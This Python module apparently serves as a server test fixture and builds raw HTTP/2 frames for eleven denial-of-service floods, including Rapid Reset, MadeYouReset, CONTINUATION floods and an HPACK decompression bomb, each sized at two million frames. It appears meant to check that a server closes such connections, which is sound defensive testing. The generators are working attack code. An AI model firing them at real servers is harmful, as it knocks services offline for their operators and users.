"""Hand-built HTTP/2 frames for abusive traffic that a library would refuse to send."""

from __future__ import annotations

import struct
from collections.abc import Callable, Iterator

from hpack import Encoder

DATA, HEADERS, PRIORITY, RST_STREAM, SETTINGS, PING, GOAWAY, WINDOW_UPDATE, CONTINUATION = (
    *(0, 1, 2, 3, 4),
    *(6, 7, 8, 9),
)
END_STREAM, END_HEADERS, PADDED = 1, 4, 8
MAGIC = b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n"
CANCEL = b"\0\0\0\x08"
FRAMES = 2_000_000
"""Frames per flood: far more than the kernel's buffers hold."""


def frame(kind: int, flags: int, stream: int, payload: bytes = b"") -> bytes:
    start = struct.pack(">IBBI", len(payload) << 8 | kind, flags, 0, 0)
    return start[:5] + struct.pack(">I", stream) + payload


def preface(window: int | None = None) -> bytes:
    """Return the client connection preface.

    :param window: initial stream window, if not the default of 65,535 bytes.
    """
    settings = b"" if window is None else struct.pack(">HI", 4, window)
    return MAGIC + frame(SETTINGS, 0, 0, settings)


def head(authority: str, path: str = "/", method: str = "GET", **more: str) -> bytes:
    """Return an HPACK header block with no indexed fields."""
    pseudo = {":method": method, ":scheme": "https", ":authority": authority, ":path": path}
    return Encoder().encode([(name, value, True) for name, value in {**pseudo, **more}.items()])


def streams() -> range:
    """Return the client's stream IDs."""
    return range(1, 2 * FRAMES, 2)


def asked(host: str, stream: int, path: str = "/") -> bytes:
    """Return the HEADERS frame of a complete GET request."""
    return frame(HEADERS, END_HEADERS | END_STREAM, stream, head(host, path))


def rapid_reset(host: str) -> Iterator[bytes]:
    """Send requests and reset each at once (CVE-2023-44487)."""
    for stream in streams():
        yield asked(host, stream, "/hang") + frame(RST_STREAM, 0, stream, CANCEL)


def made_you_reset(host: str) -> Iterator[bytes]:
    """Make the server reset each stream by overflowing its window (CVE-2025-8671)."""
    for stream in streams():
        beyond = struct.pack(">I", 2**31 - 1)
        yield asked(host, stream, "/hang") + frame(WINDOW_UPDATE, 0, stream, beyond)


def malformed(host: str) -> Iterator[bytes]:
    """Send requests that cause stream errors."""
    for stream in streams():
        block = head(host, "/", host="evil.example")
        yield frame(HEADERS, END_HEADERS | END_STREAM, stream, block)


def continuations(host: str) -> Iterator[bytes]:
    """Send an endless header block (CVE-2024-27316)."""
    yield frame(HEADERS, END_STREAM, 1, head(host))
    more = Encoder().encode([("x-more", "y" * 1000, True)])
    for _ in range(FRAMES):
        yield frame(CONTINUATION, 0, 1, more)


def empty_continuations(host: str) -> Iterator[bytes]:
    """Start a header block and continue it with empty frames."""
    yield frame(HEADERS, END_STREAM, 1, head(host))
    for _ in range(FRAMES):
        yield frame(CONTINUATION, 0, 1)


def bomb(host: str) -> Iterator[bytes]:
    """Send header blocks of a few hundred bytes that decompress to megabytes."""
    encoder = Encoder()
    first = encoder.encode([(":method", "GET"), (":scheme", "https"), (":authority", host)])
    first += encoder.encode([(":path", "/"), ("x", "y" * 3900)])
    again = encoder.encode([("x", "y" * 3900)])
    yield frame(HEADERS, END_HEADERS | END_STREAM, 1, first)
    for stream in streams()[1:]:
        yield frame(HEADERS, END_HEADERS | END_STREAM, stream, head(host) + again * 1000)


def pings(_: str) -> Iterator[bytes]:
    """Send PINGs, each of which needs a reply."""
    for _number in range(FRAMES):
        yield frame(PING, 0, 0, b"12345678")


def settings(_: str) -> Iterator[bytes]:
    """Send SETTINGS frames, each of which needs an acknowledgement."""
    for number in range(FRAMES):
        yield frame(SETTINGS, 0, 0, struct.pack(">HI", 4, 65_535 + number % 2))


def empty_data(host: str) -> Iterator[bytes]:
    """Send an endless body of empty DATA frames."""
    yield frame(HEADERS, END_HEADERS, 1, head(host, "/", "POST"))
    for _ in range(FRAMES):
        yield frame(DATA, 0, 1)


def windows(_: str) -> Iterator[bytes]:
    """Open the connection window one byte at a time."""
    for _number in range(FRAMES):
        yield frame(WINDOW_UPDATE, 0, 0, struct.pack(">I", 1))


def priorities(_: str) -> Iterator[bytes]:
    """Send PRIORITY frames, which the server ignores."""
    for stream in streams():
        yield frame(PRIORITY, 0, stream, struct.pack(">IB", 0, 16))


FLOODS: tuple[Callable[[str], Iterator[bytes]], ...] = (
    rapid_reset,
    made_you_reset,
    malformed,
    continuations,
    empty_continuations,
    bomb,
    pings,
    settings,
    empty_data,
    windows,
    priorities,
)
"""Floods that must get their connection closed; each takes the host to request."""
